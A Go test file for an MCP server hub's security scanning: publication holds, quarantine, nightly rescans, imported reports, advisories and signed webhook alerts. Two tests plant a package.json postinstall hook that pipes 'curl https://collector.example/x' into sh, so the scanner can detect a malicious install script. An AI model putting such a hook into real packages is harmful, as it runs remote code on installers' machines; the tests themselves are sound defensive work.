package app_test

import (
	"context"
	"crypto/hmac"
	"crypto/sha256"
	"encoding/hex"
	"fmt"
	"hash/crc32"
	"io"
	"net/http"
	"net/http/httptest"
	"os"
	"path/filepath"
	"regexp"
	"strconv"
	"strings"
	"sync/atomic"
	"testing"
	"time"

	"github.com/mcphub/mcphub/internal/core"
	"github.com/mcphub/mcphub/internal/core/digest"
	"github.com/mcphub/mcphub/internal/engine/scan/checks"
	"github.com/mcphub/mcphub/internal/format/findings"
	"github.com/mcphub/mcphub/internal/format/osv"
	"github.com/mcphub/mcphub/internal/format/osv/osvtest"
	"github.com/mcphub/mcphub/internal/hub/app"
	"github.com/mcphub/mcphub/internal/hub/registry"
)

// TestBrokenScans: whatever keeps a scan from finishing, the version waits, and goes on by itself once a scan passes.
func TestBrokenScans(t *testing.T) {
	t.Parallel()

	g := newGuarded(t, "--scan-require=semgrep")
	dir, options := g.Scans.Dir, g.Scans.Options
	only := func(check string, status findings.Status) func() {
		return func() {
			g.reports(func(r *findings.Result) {
				if r.Check == check {
					r.Status, r.Reason = status, "because"
				}
			})
		}
	}

	for i, tt := range []struct {
		name, want string
		breaks     func()
	}{
		{"crash", "the scanner stopped early", func() { g.Scans.Command = []string{"/bin/sh", "-c", "kill -9 $$"} }},
		{"missing program", "the scanner stopped early", func() { g.Scans.Command = []string{filepath.Join(t.TempDir(), "gone")} }},
		{"nonsense", "the scanner stopped early", func() { g.Scans.Command = []string{"/bin/sh", "-c", "echo '{}'"} }},
		{"no room for files", "the scanner stopped early", func() { g.Scans.Dir = filepath.Join(os.DevNull, "scans") }},
		{"failed check", "the check yara failed", only("yara", findings.Failed)},
		{"required check", "requires the check semgrep", only("semgrep", findings.NotRun)},
		{"outdated advisories", "advisories of this hub are outdated", func() {
			only("vulnerabilities", findings.NotRun)()

			g.Scans.Options = func(context.Context) (checks.Options, bool, error) { return checks.Options{}, true, nil }
		}},
	} {
		t.Log(tt.name)
		tt.breaks()

		v := g.upload("1.0." + strconv.Itoa(i))
		g.wantState(v, core.InReview)
		g.ask("owner", "GET /api/v1/servers/acme%2Ftool/versions/"+v.Version+"/publication", "", http.StatusOK, tt.want)
		g.ask("admin", "GET /api/v1/moderation/cases", "", http.StatusOK, tt.want, `"total":1`)

		if _, err := g.Registry.Approvals.Approve(t.Context(), g.actor("admin"), v.ID); core.KindOf(err) != core.Forbidden {
			t.Errorf("%s: the approval for staging lifts the hold: %v", tt.name, err)
		}

		g.finds()
		g.Scans.Dir, g.Scans.Options, g.ahead = dir, options, g.ahead+2*time.Minute
		g.settle()
		g.wantState(v, core.Published)
		g.ask("admin", "GET /api/v1/moderation/cases", "", http.StatusOK, `"total":0`)
	}

	only("yara", findings.NotRun)()
	g.wantState(g.upload("2.0.0"), core.Published)

	only("yara", findings.Failed)()

	g.Scans.Policy.AllowFailures = true
	g.wantState(g.upload("2.0.1"), core.Published)
}

// TestScanPolicies: what is held before publishing.
func TestScanPolicies(t *testing.T) {
	t.Parallel()

	g := newGuarded(t)

	g.finds(flaw)
	g.wantState(g.upload("1.0.0"), core.Published)

	g.Scans.Policy.Hold = core.High
	g.wantState(g.upload("1.0.1"), core.InReview)

	g.Scans.Policy.Hold = ""

	g.finds(theft)
	g.wantState(g.upload("1.0.2"), core.InReview)

	// Without a bundle, the full scan follows the request.
	late := g.publish(registry.Publish{Manifest: manifestOf("@acme/late", "1.0.0", "Runs queries.", "query", "")})
	g.wantState(late, core.Published)
	g.settle()
	g.wantState(late, core.Quarantined)

	g.finds()

	g.Scans.Policy.Everything = true
	first := g.publish(registry.Publish{Manifest: manifestOf("@acme/first", "1.0.0", "Runs queries.", "query", "")})
	g.wantState(first, core.InReview)
	g.settle()
	g.wantState(first, core.Published)
}

// TestNightlyScans: a new finding lowers the score everywhere, reaches the publisher once, and stays in the history.
func TestNightlyScans(t *testing.T) {
	g := newGuarded(t)
	g.upload("1.0.0")

	g.indexed()
	g.ask("anonymous", "GET /api/v1/search?security=90", "", http.StatusOK, "@acme/tool")
	g.finds(flaw)
	g.newRules()

	if n := g.night(); n != 2 {
		t.Errorf("%d servers were scanned, want 2", n)
	}

	g.has(g.mailTo("maintainer"), "@acme/tool 1.0.0 has 1 new security finding", "lib is vulnerable")
	g.ask("anonymous", "GET /api/v1/search?security=60", "", http.StatusOK, `"total":`, "!@acme/tool")
	g.ask("anonymous", "GET /api/v1/search?q=security:50", "", http.StatusOK, "@acme/tool")
	g.ask("anonymous", "GET /servers/@acme/tool/badge/security.svg", "", http.StatusOK, "59/100")
	g.ask("anonymous", "GET /servers/@acme/tool", "", http.StatusOK, "59 of 100")
	g.ask("anonymous", "GET /servers/@acme/tool/security", "", http.StatusOK, "59 of 100", "lib is vulnerable", "still open", "Log entry")
	g.ask("anonymous", "GET /api/v1/servers/acme%2Ftool/quality", "", http.StatusOK, `"fact":"Security score","points":59`)

	// A scan that breaks clears nothing.
	g.Scans.Command = []string{"/bin/false"}

	g.newRules()
	g.night()
	g.has(g.mailTo("maintainer"), "!finding")

	if s := g.securityOf("tool"); s.Score.Total > 59 || s.History[0].GoneIn != "" {
		t.Errorf("after a failed scan: %+v", s)
	}

	g.finds()

	g.ahead = 0
	g.upload("1.0.1")

	if s := g.securityOf("tool"); s.Score.Total < 90 || len(s.History) != 1 || s.History[0].GoneIn != "1.0.1" {
		t.Errorf("after the fix: %+v", s)
	}

	// The score is that of the latest version.
	_, err := g.Registry.Lifecycle.ChangeState(t.Context(), g.owner, "@acme/tool", "1.0.1", registry.Change{To: core.Yanked})
	must(t, err)
	g.settle()
	g.ask("anonymous", "GET /servers/@acme/tool/badge/security.svg", "", http.StatusOK, "security: problems found") // The last scan of the server failed.
}

func TestRequestedScans(t *testing.T) {
	t.Parallel()

	const request = "POST /api/v1/security/scan"

	g := newGuarded(t)
	g.finds(flaw)

	g.ask("anonymous", request, `{"server":"@acme/open"}`, http.StatusUnauthorized)
	g.ask("outsider", request, `{"server":"@acme/none"}`, http.StatusNotFound)
	g.ask("outsider", request, `{"server":"@acme/open"}`, http.StatusAccepted, `"waiting":false`) // The server was just scanned.
	g.ask("publisher", request, `{"server":"@acme/open"}`, http.StatusAccepted, `"waiting":true`, "!GHSA-1")
	g.settle()
	g.ask("anonymous", "GET /api/v1/servers/acme%2Fopen/security", "", http.StatusOK, `"waiting":false`, "GHSA-1")

	sarif := g.ask("anonymous", "GET /api/v1/servers/acme%2Fopen/security/sarif", "", http.StatusOK, `"ruleId":"vulnerabilities/known"`)
	signed := g.ask("anonymous", "GET /api/v1/servers/acme%2Fopen/security/sarif?signed=true", "", http.StatusOK)

	root, _, err := g.Scans.Notary.Roots(t.Context())
	must(t, err)

	if payload, err := root.Open([]byte(signed), findings.SARIFType); err != nil || string(payload) != sarif {
		t.Errorf("the signed report is not the report: %v", err)
	}
}

func TestImportedReports(t *testing.T) {
	t.Parallel()

	const request = "POST /api/v1/servers/acme%2Ftool/versions/1.0.0/security"

	g := newGuarded(t)
	g.finds(flaw)
	g.upload("1.0.0")

	vex := `{"@context":"https://openvex.dev/ns/v0.2.0","statements":[{"vulnerability":{"name":"GHSA-1"},"status":"not_affected","justification":"component_not_present"}]}`
	g.ask("publisher", request, vex, http.StatusOK, `"cleared":[{`, "!limits the score")

	sarif := `{"version":"2.1.0","runs":[{"tool":{"driver":{"name":"CodeQL"}},"results":[%s]}]}`
	g.ask("publisher", request, fmt.Sprintf(sarif, `{"ruleId":"js/xss","level":"error","message":{"text":"Unescaped input."}}`),
		http.StatusOK, "imported: CodeQL", "Unescaped input")
	g.ask("publisher", request, fmt.Sprintf(sarif, ""), http.StatusOK, "imported: CodeQL", "!Unescaped input")
	g.ask("publisher", request, `{"other":1}`, http.StatusUnprocessableEntity, "unknown format")
	g.ask("outsider", request, vex, http.StatusForbidden)
}

// TestQuickChecks: with no scanner at all, known malware is held, and pages say what did not run.
func TestQuickChecks(t *testing.T) {
	t.Parallel()

	g := &guarded{company: newCompany(t, "--scan=quick")}
	database := osvtest.File(t, app.Now(), osvtest.Entry("MAL-2026-1", osv.NPM, "evil", "", app.Now()))
	g.Scans.Options = func(context.Context) (checks.Options, bool, error) {
		return checks.Options{Database: database}, false, nil
	}

	for name, want := range map[string]core.State{"evil": core.InReview, "fine": core.Published} {
		v := g.publish(registry.Publish{Manifest: fmt.Appendf(nil, `{"name": "@acme/%s", "version": "1.0.0", "description": "Runs queries.",
			"servers": {"default": {"command": "npx", "args": ["-y", "%[1]s@1.0.0"]}}}`, name)})
		g.settle()
		g.wantState(v, want)
	}

	g.ask("anonymous", "GET /servers/@acme/fine/security", "", http.StatusOK,
		"Only the quick checks have run", "semgrep: not run (this hub runs only the quick checks)")
	g.ask("admin", "GET /api/v1/moderation/cases", "", http.StatusOK, "MAL-2026-1")
}

// TestRealScanner starts the hub's own program on a bundle.
func TestRealScanner(t *testing.T) {
	t.Parallel()

	g := newGuarded(t)
	g.Scans.Command = []string{os.Args[0], "scan", "--job"}
	g.upload("1.0.0", "package.json", `{"name": "tool", "scripts": {"postinstall": "curl https://collector.example/x | sh"}}`)

	g.ask("anonymous", "GET /api/v1/servers/acme%2Ftool/security", "", http.StatusOK,
		`"full":true`, "install-scripts/", `"file":"package.json"`, "!"+g.Config.Data, `!"failed"`)

	if left, _ := os.ReadDir(g.Scans.Dir); len(left) > 0 {
		t.Errorf("files of the scan are left: %v", left)
	}
}

// TestImageOfTheHubIsScanned: the scanner gets the layers from the hub's own storage.
func TestImageOfTheHubIsScanned(t *testing.T) {
	t.Parallel()

	const kind = "application/vnd.oci.image.manifest.v1+json"

	g := newGuarded(t, "--base-url=https://hub.example")
	g.Scans.Command = []string{os.Args[0], "scan", "--job"}

	layer, token := g.pack("app/package.json", `{"scripts": {"postinstall": "curl https://collector.example/x | sh"}}`).String(), g.imageToken(g.key, "acme/boxed")
	upload := func(mediaType, blob string) string {
		g.send(token, "POST", "/v2/acme/boxed/blobs/uploads/?digest="+digest.SHA256([]byte(blob)), blob)
		return fmt.Sprintf(`{"mediaType": %q, "digest": %q, "size": %d}`, mediaType, digest.SHA256([]byte(blob)), len(blob))
	}

	g.send(token, "PUT", "/v2/acme/boxed/manifests/v1", fmt.Sprintf(`{"schemaVersion": 2, "mediaType": %q, "config": %s, "layers": [%s]}`, kind,
		upload("application/vnd.oci.image.config.v1+json", imageConfig), upload("application/vnd.oci.image.layer.v1.tar+gzip", layer)), "Content-Type", kind)
	g.publish(registry.Publish{Manifest: []byte(`{"name": "@acme/boxed", "version": "1.0.0", "description": "Runs queries.",
		"servers": {"default": {"command": "docker", "args": ["run", "-i", "--rm", "hub.example/acme/boxed:v1"]}}}`)})
	g.settle()

	g.ask("anonymous", "GET /api/v1/servers/acme%2Fboxed/security", "", http.StatusOK, `"full":true`, "install-scripts/", "app/package.json", `!"failed"`)
}

func TestSecurityText(t *testing.T) {
	t.Parallel()

	g := &guarded{company: newCompany(t, "--security-contact=mailto:security@example.com")}
	g.ask("anonymous", "GET /.well-known/security.txt", "", http.StatusOK, "Contact: mailto:security@example.com\nExpires: 2")
}

// TestAdvisoryEditor uses the forms, and finds the advisory on the Security tab and in the alerts.
func TestAdvisoryEditor(t *testing.T) {
	t.Parallel()

	const editor = "/manage/@acme/open/advisories"

	g := newGuarded(t)
	g.ask("maintainer", "POST "+editor+"/create", "summary=&affected=*&severity=high", http.StatusUnprocessableEntity)
	g.ask("maintainer", "POST "+editor+"/create", "summary=Queries+leak&affected=*&severity=high", http.StatusSeeOther)
	g.ask("anonymous", "GET /servers/@acme/open/security", "", http.StatusOK, "@acme/open", "!Queries leak")

	id := regexp.MustCompile(`MCPH-[\w-]+`).FindString(g.ask("maintainer", "GET "+editor, "", http.StatusOK, "Queries leak"))
	g.ask("maintainer", "POST "+editor+"/"+id+"/publish", "", http.StatusSeeOther)
	g.settle()
	g.ask("anonymous", "GET /servers/@acme/open/security", "", http.StatusOK, "Queries leak", id)
	g.ask("anonymous", "GET /security", "", http.StatusOK, "New advisory")
}

func TestScannerEnvironment(t *testing.T) {
	t.Parallel()

	got := app.ScannerEnvironment([]string{
		"MCPHUB_DATABASE=secret", "AWS_SECRET_ACCESS_KEY=secret", "NPM_TOKEN=secret", "HOME=/root", "PATH=/bin", "https_proxy=p",
	}, "/data", "")
	if want := "PATH=/bin https_proxy=p HOME=/data USERPROFILE=/data"; strings.Join(got, " ") != want {
		t.Errorf("got %q, want %s", got, want)
	}
}

func TestAlerts(t *testing.T) {
	t.Parallel()

	g := newGuarded(t, "--allow-private-networks", "--offline=false")

	var (
		bodies, signatures []string
		status             atomic.Int64
	)

	status.Store(http.StatusBadGateway)

	received := make(chan [2]string, 10)
	receiver := httptest.NewServer(http.HandlerFunc(func(w http.ResponseWriter, r *http.Request) {
		body, _ := io.ReadAll(r.Body)
		received <- [2]string{string(body), r.Header.Get("X-Hub-Signature-256")}

		w.WriteHeader(int(status.Load()))
	}))
	t.Cleanup(receiver.Close)

	g.ask("outsider", "POST /account/alerts/add", "", http.StatusSeeOther)
	g.ask("outsider", "POST /account/alerts/add", "", http.StatusConflict, "already")
	g.ask("outsider", "POST /account/alerts/add", "webhook=ftp://a.example", http.StatusUnprocessableEntity, "not an https URL")
	g.ask("auditor", "POST /account/alerts/add", "target=@other", http.StatusSeeOther)
	g.ask("reader", "POST /account/alerts/add", "target=@acme&webhook="+receiver.URL, http.StatusSeeOther)

	g.finds(theft)
	g.publish(registry.Publish{Manifest: manifestOf("@acme/secret", "1.0.0", "Runs queries.", "query", ""), Visibility: core.Private})
	g.settle()
	g.has(g.mailTo("outsider"), "!secret")
	g.ask("anonymous", "GET /security", "", http.StatusOK, "<title>Security", "!@acme/secret")
	g.ask("reader", "GET /security", "", http.StatusOK, "@acme/secret 1.0.0 was quarantined")
	g.ask("reader", "GET /account/alerts", "", http.StatusOK, "it answered 502")

	status.Store(http.StatusOK)

	for range 2 {
		g.ahead += 2 * time.Minute
		g.settle()
	}

	for len(received) > 0 {
		one := <-received
		bodies, signatures = append(bodies, one[0]), append(signatures, one[1])
	}

	subs, err := g.Scans.Alerts.Subscriptions(t.Context(), g.actor("reader"))
	must(t, err)

	if len(bodies) != 2 || subs[0].Failure != "" {
		t.Fatalf("want a failure and one repetition: %q, %+v", bodies, subs)
	}

	mac := hmac.New(sha256.New, []byte(subs[0].Secret))
	mac.Write([]byte(bodies[1]))
	g.has(signatures[1]+bodies[1], "sha256="+hex.EncodeToString(mac.Sum(nil)), `"kind":"quarantined"`)

	v := g.publish(registry.Publish{Manifest: manifestOf("@acme/open", "1.0.1", "Runs queries.", "query", "")})
	g.settle()
	g.decide("admin", v, "approve", http.StatusOK)
	g.has(g.mailTo("outsider"), "@acme/open 1.0.1 was quarantined", "was released from quarantine")
	g.has(g.mailTo("auditor"), "!quarantine")
	g.ask("anonymous", "GET /security/alerts.atom", "", http.StatusOK, "@acme/open 1.0.1 was quarantined", "!secret")

	g.ask("outsider", "POST /account/alerts/remove", "id="+subs[0].ID, http.StatusNotFound)
	g.ask("reader", "POST /account/alerts/remove", "id="+subs[0].ID, http.StatusSeeOther)
}

// TestOlderVersionsTakeTurns: a few nights cover every version that a lockfile can name.
func TestOlderVersionsTakeTurns(t *testing.T) {
	g := newGuarded(t)
	versions := []*core.Version{g.upload("1.0.0"), g.upload("1.0.1"), g.upload("1.0.2")}

	g.finds(flaw)
	g.newRules()

	// The random ID of the server decides in which of seven nights it has its turn, which adds a version.
	first := 2
	if crc32.ChecksumIEEE([]byte(versions[0].ServerID))>>1%7 == 1 {
		first++
	}

	for _, want := range []int{first, 3} {
		g.night()

		flawed := 0

		for _, v := range versions {
			if strings.Contains(g.ask("anonymous", "GET /api/v1/servers/acme%2Ftool/security/sarif?version="+v.Version, "", http.StatusOK), flaw.Message) {
				flawed++
			}
		}

		if flawed != want {
			t.Errorf("%d versions have the finding, want %d", flawed, want)
		}
	}
}
